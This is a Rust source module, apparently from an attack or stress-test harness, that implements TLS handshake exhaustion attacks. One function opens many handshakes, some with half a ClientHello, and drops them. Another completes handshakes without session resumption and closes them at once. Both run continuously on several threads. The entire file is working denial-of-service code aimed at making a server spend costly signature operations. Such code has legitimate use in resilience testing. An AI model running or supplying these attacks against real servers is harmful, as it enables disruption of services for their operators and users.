//! TLS handshakes: each costs the server a signature, and costs a client that does not complete it next to nothing.

use std::io::{self, Read, Write};
use std::net::{SocketAddr, TcpStream};
use std::sync::Arc;
use std::time::Duration;

use tokio_rustls::rustls::client::Resumption;
use tokio_rustls::rustls::pki_types::ServerName;
use tokio_rustls::rustls::{ClientConfig, ClientConnection};

use super::assault::{Assault, PAUSE};

/// The number of concurrent attackers.
const THREADS: usize = 4;
/// Handshakes that each attacker begins before it drops them all.
const HANDSHAKES_PER_ROUND: usize = 50;
/// How long to wait for the server.
const TIMEOUT: Duration = Duration::from_millis(200);

/// Begins handshakes, half of them with an incomplete first message, and drops them.
pub fn dropped(assault: &Assault) {
    on_threads(assault, |address, config| {
        let mut begun = Vec::new();
        for number in 0..HANDSHAKES_PER_ROUND {
            let mut hello = Vec::new();
            client(config, address)?.write_tls(&mut hello)?;
            let length = if number % 2 == 0 { hello.len() } else { hello.len() / 2 };
            let mut socket = connect(address)?;
            socket.write_all(&hello[..length])?;
            begun.push((number % 2 == 0, socket));
        }
        // Drop those with a complete message only after the server has done its part.
        for (_, socket) in begun.iter_mut().filter(|(whole, _)| *whole) {
            // The server may refuse.
            drop(socket.read(&mut [0; 64]));
        }
        Ok(HANDSHAKES_PER_ROUND as u64)
    });
}

/// Completes handshakes, without session resumption, and closes the connections at once.
pub fn whole(assault: &Assault) {
    on_threads(assault, |address, config| {
        let mut client = client(config, address)?;
        let mut socket = connect(address)?;
        while client.is_handshaking() {
            client.complete_io(&mut socket)?;
        }
        Ok(1)
    });
}

/// Runs rounds on several threads. A round returns the attempts it made; after an error there is a pause.
fn on_threads(assault: &Assault, round: impl Fn(SocketAddr, &Arc<ClientConfig>) -> io::Result<u64> + Send + Sync) {
    let (address, connector) = assault.secured.as_ref().expect("the attack declares that it needs TLS");
    let mut config = ClientConfig::clone(connector.config());
    config.resumption = Resumption::disabled();
    let config = Arc::new(config);
    std::thread::scope(|scope| {
        for _ in 0..THREADS {
            scope.spawn(|| {
                while assault.is_running() {
                    match round(*address, &config) {
                        Ok(attempts) => assault.count(attempts),
                        Err(_) => std::thread::sleep(PAUSE),
                    }
                }
            });
        }
    });
}

fn client(config: &Arc<ClientConfig>, address: SocketAddr) -> io::Result<ClientConnection> {
    ClientConnection::new(Arc::clone(config), ServerName::from(address.ip())).map_err(io::Error::other)
}

fn connect(address: SocketAddr) -> io::Result<TcpStream> {
    let socket = TcpStream::connect(address)?;
    socket.set_nodelay(true)?;
    socket.set_read_timeout(Some(TIMEOUT))?;
    socket.set_write_timeout(Some(TIMEOUT))?;
    Ok(socket)
}
